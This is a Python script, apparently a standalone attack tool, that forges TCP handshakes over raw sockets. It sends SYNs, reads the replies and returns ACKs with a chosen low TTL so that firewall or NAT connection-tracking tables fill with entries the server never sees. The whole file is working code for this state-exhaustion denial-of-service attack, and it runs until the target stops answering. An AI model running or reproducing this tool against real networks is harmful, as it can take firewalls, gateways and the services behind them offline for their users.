#!/usr/bin/env python3
# SPDX-License-Identifier: Apache-2.0
"""Fills conntrack tables with connections that the server never accepts.

half_open.py SOURCE ADDRESS FIRST-PORT COUNT TTL

The last ACK of each handshake gets that TTL. The sender's own resets must be dropped. It ends after
COUNT handshakes, or when nothing answers any more, and prints how many it has finished."""

import socket
import struct
import sys

from spoof import checksum

SYN, ACK, AT_ONCE, PORTS = 2, 16, 200, 60000


def main(source, address, first_port, count, ttl):
    ends = socket.inet_aton(source) + socket.inet_aton(address)
    sender = socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_RAW)
    answers = socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_TCP)
    answers.setsockopt(socket.SOL_SOCKET, 33, 4 << 20)  # SO_RCVBUFFORCE
    answers.settimeout(1)

    def send(ports, seq, ack, flags, hops):
        tcp = struct.pack("!HHIIBBH4x", *ports, seq, ack, 5 << 4, flags, 1000)
        total = checksum(ends + struct.pack("!HH", 6, len(tcp)) + tcp)
        sender.sendto(struct.pack("!BBH4xBB2x", 0x45, 0, 0, hops, 6) + ends + tcp[:16] +
                      struct.pack("!H", total) + tcp[18:], (address, 0))

    finished = 0
    for begun in range(0, count, AT_ONCE):
        for number in range(begun, begun + AT_ONCE):
            send((2000 + number % PORTS, first_port + number // PORTS), 1, 0, SYN, 64)
        try:
            for _ in range(AT_ONCE):
                server, own, seq = struct.unpack("!HHI", answers.recv(128)[20:28])
                send((own, server), 2, (seq + 1) % 2**32, ACK, ttl)
                finished += 1
        except TimeoutError:
            if finished <= begun - AT_ONCE:
                break
    print(finished)


if __name__ == "__main__":
    main(*sys.argv[1:3], *map(int, sys.argv[3:]))
